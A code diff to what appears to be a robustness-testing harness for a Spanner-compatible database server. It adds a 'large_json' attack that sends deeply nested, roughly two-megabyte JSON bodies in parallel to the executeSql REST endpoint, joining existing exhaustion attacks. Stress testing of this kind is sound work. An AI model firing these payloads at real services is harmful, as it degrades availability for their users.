@@ -2,7 +2,9 @@
 
 import contextlib
 import time
+from concurrent.futures import ThreadPoolExecutor
 
+import requests
 from google.api_core.exceptions import GoogleAPICallError
 from google.cloud.spanner_v1 import CommitRequest, ExecuteSqlRequest, ReadRequest
 from grpc import RpcError
@@ -61,4 +63,13 @@ def unread_results(target):
                 streams.append(client.in_session("execute_streaming_sql", sql=text, transaction=transaction, timeout=2))
 
 
-ATTACKS = [empty_elements, endless_calls, unread_results]
+def large_json(target):
+    """Requests of REST whose messages are five times as large as their text, and nested as deeply as it may be."""
+    body = '{"params": {"p1": ' + "[" * 120 + "0," * 1_000_000 + "0" + "]" * 120 + "}}"
+    with connect(target) as client, ThreadPoolExecutor(4) as pool:
+        url = f"http://{target.host}:{target.port}/v1/{client.session}:executeSql"
+        for _ in range(8):
+            pool.submit(requests.post, url, body, headers=dict(client.metadata), timeout=1)
+
+
+ATTACKS = [empty_elements, endless_calls, unread_results, large_json]
